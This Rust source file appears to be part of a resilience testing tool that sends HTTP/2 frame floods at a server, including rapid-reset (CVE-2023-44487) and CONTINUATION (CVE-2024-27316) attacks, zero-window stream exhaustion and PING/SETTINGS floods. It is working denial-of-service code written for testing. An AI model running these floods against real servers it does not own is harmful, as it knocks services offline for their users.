// SPDX-License-Identifier: Apache-2.0
//! HTTP/2 frame floods from a peer with a valid certificate.

use std::time::{Duration, Instant};

use anyhow::Result;
use serde::{Deserialize, Serialize};
use tokio::io::{AsyncWrite, AsyncWriteExt as _};

use super::handshake::{self, ClientArgs};
use super::http2::{END_HEADERS, PREFACE, ReceivedFrames, frame, header_block, kind, setting};
use crate::host::stdin_watch::stdin_closed;

#[derive(Debug, Clone, clap::Args)]
pub struct FrameFloodArgs {
    #[command(flatten)]
    pub caller: ClientArgs,
    /// The kind of frames to send
    #[arg(long, value_enum)]
    pub kind: FloodKind,
    /// The `:authority` of CONNECT requests: the pod's application
    #[arg(long)]
    pub authority: String,
    /// Duration of the flood, unless the server closes the connection first
    #[arg(long, default_value_t = 5)]
    pub seconds: u64,
    /// Print `flooding` once frames have been sent, and continue until stdin closes instead of for `--seconds`
    #[arg(long)]
    pub until_input_ends: bool,
    /// Do not read from the connection
    #[arg(long)]
    pub deaf: bool,
}

/// Each kind is cheap to send and makes the server do work.
#[derive(Debug, Clone, Copy, PartialEq, Eq, clap::ValueEnum)]
pub enum FloodKind {
    /// SETTINGS, each of which needs an ACK
    Settings,
    /// PING, each of which needs an ACK
    Ping,
    /// Streams that are opened and reset at once (CVE-2023-44487)
    Reset,
    /// One field block that never ends (CVE-2024-27316)
    Continuation,
    /// Empty DATA frames
    EmptyData,
    Priority,
    /// WINDOW_UPDATE with an increment of one byte
    WindowUpdate,
    /// Streams whose responses never get any flow control window
    ZeroWindow,
    /// Frames of an unknown type
    Unknown,
    /// PUSH_PROMISE, which clients must not send
    PushPromise,
}

/// The result of a frame flood.
#[derive(Debug, Clone, Serialize, Deserialize)]
pub struct FrameFloodReport {
    /// Bytes written.
    pub sent: u64,
    /// Frames received. With `--deaf`, they are read only after a write fails.
    #[serde(rename = "heard")]
    pub received: ReceivedFrames,
    /// Time until the server closed the connection, if it did.
    pub ended_after: Option<Duration>,
}

/// Approximate bytes per write.
const BATCH_SIZE: usize = 16 << 10;
/// How long to keep reading after a write fails, because the GOAWAY may still be in flight.
const GOAWAY_TIMEOUT: Duration = Duration::from_secs(60);

const INITIAL_WINDOW_SIZE: u16 = 4;

pub async fn run(args: &FrameFloodArgs) -> Result<FrameFloodReport> {
    let tunnel = handshake::tunnel(&args.caller).await?;
    let (mut reader, mut writer) = tokio::io::split(tunnel);
    let started = Instant::now();
    let mut received = ReceivedFrames::default();
    let mut sent = 0;
    let ended_after = {
        // Keep one future alive throughout: cancelling it mid-frame would corrupt the framing.
        let mut reading = std::pin::pin!(received.read_until_closed(&mut reader));
        let deadline = async {
            match args.until_input_ends {
                true => stdin_closed().await,
                false => tokio::time::sleep(Duration::from_secs(args.seconds)).await,
            }
        };
        tokio::select! {
            biased;
            () = deadline => None,
            () = &mut reading, if !args.deaf => Some(started.elapsed()),
            () = write(args, &mut writer, &mut sent) => {
                let ended = started.elapsed();
                let _timed_out = tokio::time::timeout(GOAWAY_TIMEOUT, reading).await;
                Some(ended)
            }
        }
    };
    Ok(FrameFloodReport {
        sent,
        received,
        ended_after,
    })
}

/// Writes frames until a write fails.
async fn write(args: &FrameFloodArgs, writer: &mut (impl AsyncWrite + Unpin), sent: &mut u64) {
    let mut frames = FrameGenerator::new(args.kind, &args.authority);
    let mut batch = frames.preamble();
    loop {
        if writer.write_all(&batch).await.is_err() || writer.flush().await.is_err() {
            return;
        }
        let before = *sent;
        *sent += batch.len() as u64;
        if args.until_input_ends && (before..*sent).contains(&(BATCH_SIZE as u64)) {
            println!("flooding");
        }
        // Let the reader run between batches.
        tokio::task::yield_now().await;
        batch.clear();
        while batch.len() < BATCH_SIZE {
            match frames.next_frame() {
                Some(frame) => batch.extend(frame),
                // All frames are sent. Keep the streams open.
                None => std::future::pending().await,
            }
        }
    }
}

struct FrameGenerator {
    kind: FloodKind,
    request: Vec<u8>,
    stream: u32,
}

impl FrameGenerator {
    fn new(kind: FloodKind, authority: &str) -> Self {
        Self {
            kind,
            request: header_block([(":method", "CONNECT"), (":authority", authority)]),
            stream: 1,
        }
    }

    fn preamble(&self) -> Vec<u8> {
        let mut bytes = PREFACE.to_vec();
        bytes.extend(match self.kind {
            FloodKind::ZeroWindow => setting(INITIAL_WINDOW_SIZE, 0),
            _ => frame(kind::SETTINGS, 0, 0, &[]),
        });
        match self.kind {
            FloodKind::EmptyData => bytes.extend(self.connect(1)),
            FloodKind::Continuation => bytes.extend(frame(kind::HEADERS, 0, 1, &self.request)),
            _ => {}
        }
        bytes
    }

    fn connect(&self, stream: u32) -> Vec<u8> {
        frame(kind::HEADERS, END_HEADERS, stream, &self.request)
    }

    /// Returns the next frame, or a group of related frames.
    fn next_frame(&mut self) -> Option<Vec<u8>> {
        let stream = self.stream;
        Some(match self.kind {
            FloodKind::Settings => frame(kind::SETTINGS, 0, 0, &[]),
            FloodKind::Ping => frame(kind::PING, 0, 0, b"tick-toc"),
            FloodKind::Reset => {
                self.stream += 2;
                let mut bytes = self.connect(stream);
                bytes.extend(frame(kind::RST_STREAM, 0, stream, &8_u32.to_be_bytes()));
                bytes
            }
            FloodKind::Continuation => frame(
                kind::CONTINUATION,
                0,
                1,
                &header_block([("x-more", "and more")]),
            ),
            FloodKind::EmptyData => frame(kind::DATA, 0, 1, &[]),
            FloodKind::Priority => frame(kind::PRIORITY, 0, 3, &[0, 0, 0, 1, 16]),
            FloodKind::WindowUpdate => frame(kind::WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes()),
            FloodKind::ZeroWindow => {
                // Open the default maximum number of streams and fill the initial window of each.
                if stream > 2 * 100 {
                    return None;
                }
                self.stream += 2;
                let mut bytes = self.connect(stream);
                for _ in 0..4 {
                    bytes.extend(frame(kind::DATA, 0, stream, &[b'x'; 16_000]));
                }
                bytes
            }
            FloodKind::Unknown => frame(0xfa, 0, 0, b"whatever"),
            FloodKind::PushPromise => frame(kind::PUSH_PROMISE, END_HEADERS, 1, &[0, 0, 0, 2]),
        })
    }
}
